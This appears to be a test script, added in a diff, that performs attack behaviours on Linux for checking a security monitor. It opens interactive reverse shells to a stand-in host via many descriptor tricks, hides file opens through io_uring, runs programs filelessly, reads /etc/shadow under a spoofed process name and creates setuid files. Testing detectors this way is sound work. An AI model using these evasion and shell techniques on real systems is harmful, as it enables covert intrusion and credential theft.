@@ -1,0 +1,140 @@
+"""Attack steps that a shell cannot do. The first argument names a function, which gets the others."""
+import ctypes, fcntl, mmap, os, socket, struct, sys
+
+REMOTE = ('203.0.113.9', 4711)
+AT_FDCWD = -100
+libc = ctypes.CDLL(None, use_errno=True)
+
+
+def call(*arguments):
+    result = libc.syscall(*[ctypes.c_long(it) if isinstance(it, int) else it for it in arguments])
+    if result < 0:
+        raise OSError(ctypes.get_errno(), f'system call {arguments[0]} failed')
+    return result
+
+
+def ring():
+    """Returns a function that submits one io_uring request."""
+    parameters = (ctypes.c_uint32 * 30)()
+    descriptor = call(425, 1, parameters)
+    tail = parameters[11]
+    queue, entries = mmap.mmap(descriptor, tail + 4), mmap.mmap(descriptor, 64, offset=0x10000000)
+
+    def submit(operation, flags, fd, offset, address):
+        struct.pack_into('BBHiQQ', entries, 0, operation, flags, 0, fd, offset, address)
+        struct.pack_into('I', queue, tail, 1)
+        call(426, descriptor, 1, 0, 0, 0, 0)
+    return submit
+
+
+def open_silently(path, flags=0):
+    openat, skip_success = 18, 64
+    path = ctypes.create_string_buffer(path.encode())
+    ring()(openat, skip_success | int(flags), AT_FDCWD, 0, ctypes.addressof(path))
+
+
+def remote(script):
+    """Runs a script in a private network, in which $HOST:$PORT sends `exit` to the first client."""
+    call(272, 0x40000000)  # unshare(CLONE_NEWNET)
+    os.system(f'ip addr add {REMOTE[0]}/32 dev lo; ip link set lo up')
+    server = socket.create_server(REMOTE)
+    if not os.fork():
+        os.environ.update(HOST=REMOTE[0], PORT=str(REMOTE[1]))
+        os.execlp('timeout', 'timeout', '10', 'bash', '-c', script)
+    server.settimeout(10)
+    with server.accept()[0] as client:
+        client.send(b'exit\n')
+    os.wait()
+
+
+def shell_by(way):
+    """Starts a shell that reads from a socket. After descriptor 0 is closed, the next new one gets this number."""
+    fd = socket.create_connection(REMOTE).detach()
+    left, right = socket.socketpair()
+    server = socket.create_server((REMOTE[0], 0))
+    client = socket.create_connection(server.getsockname())
+    own, submit = os.pidfd_open(os.getpid()), ring()
+    os.close(0)
+    if way == 'dup':
+        libc.dup(fd)
+    elif way in ('dup2', 'dup3'):
+        os.dup2(fd, 0, inheritable=way == 'dup2')
+    elif way in ('fcntl', 'fcntl_cloexec'):
+        fcntl.fcntl(fd, fcntl.F_DUPFD if way == 'fcntl' else fcntl.F_DUPFD_CLOEXEC, 0)
+    elif way == 'socket':
+        socket.create_connection(server.getsockname()).detach()
+    elif way == 'accept':
+        server.accept()[0].detach()
+    elif way == 'pidfd_getfd':
+        call(438, own, fd, 0)
+    elif way == 'scm_rights':
+        socket.send_fds(left, [b'x'], [fd])
+        socket.recv_fds(right, 1, 1)
+    elif way == 'io_uring':
+        submit(13, 0, server.fileno(), 0, 0)  # accept
+    elif way == 'socketpair':
+        libc.dup(left.fileno())
+    client.close()
+    os.set_inheritable(0, True)
+    os.execlp('sh', 'sh', '-i' if way == 'socketpair' else '-s')
+
+
+def fast_open():
+    socket.socket().sendto(b'x', socket.MSG_FASTOPEN, REMOTE)
+
+
+def multipath():
+    """Uses TCP on kernels without MPTCP."""
+    socket.socket(proto=262 if os.path.exists('/proc/sys/net/mptcp') else 0).connect(REMOTE)
+
+
+def link_unnamed(path):
+    fd = os.open('/', os.O_TMPFILE | os.O_WRONLY)
+    call(265, fd, b'', AT_FDCWD, path.encode(), 0x1000)  # linkat with AT_EMPTY_PATH
+
+
+def exchange(first, second):
+    call(316, AT_FDCWD, first.encode(), AT_FDCWD, second.encode(), 2)  # renameat2 with RENAME_EXCHANGE
+
+
+def creat(path):
+    call(85, path.encode(), 0o755)
+
+
+def fanotify():
+    call(300, 0, 0)
+
+
+def program_in(fd):
+    """Writes a program into a file, and returns a path by which it can be started."""
+    os.write(fd, open('/bin/true', 'rb').read())
+    os.dup2(os.open(f'/proc/self/fd/{fd}', os.O_RDONLY), fd)
+    return f'/proc/self/fd/{fd}'
+
+
+def load_memfd():
+    os.execl('/lib64/ld-linux-x86-64.so.2', 'x', program_in(os.memfd_create('x')))
+
+
+def run_unnamed():
+    os.execl(program_in(os.open('.', os.O_TMPFILE | os.O_WRONLY, 0o700)), 'x')
+
+
+def read_as(name):
+    libc.prctl(15, name.encode())  # PR_SET_NAME
+    os.wait() if os.fork() else open('/etc/shadow')
+
+
+def setuid_by(way):
+    """Creates an empty file with the setuid bit. Uses fchmodat on kernels without fchmodat2."""
+    if way == 'open':
+        os.open(way, os.O_CREAT, 0o4755)
+    elif way == 'mknod':
+        os.mknod(way, 0o104755)
+    else:
+        os.mknod(way)
+        if libc.syscall(452, AT_FDCWD, way.encode(), 0o4755, 0):
+            os.chmod(way, 0o4755)
+
+
+globals()[sys.argv[1]](*sys.argv[2:])
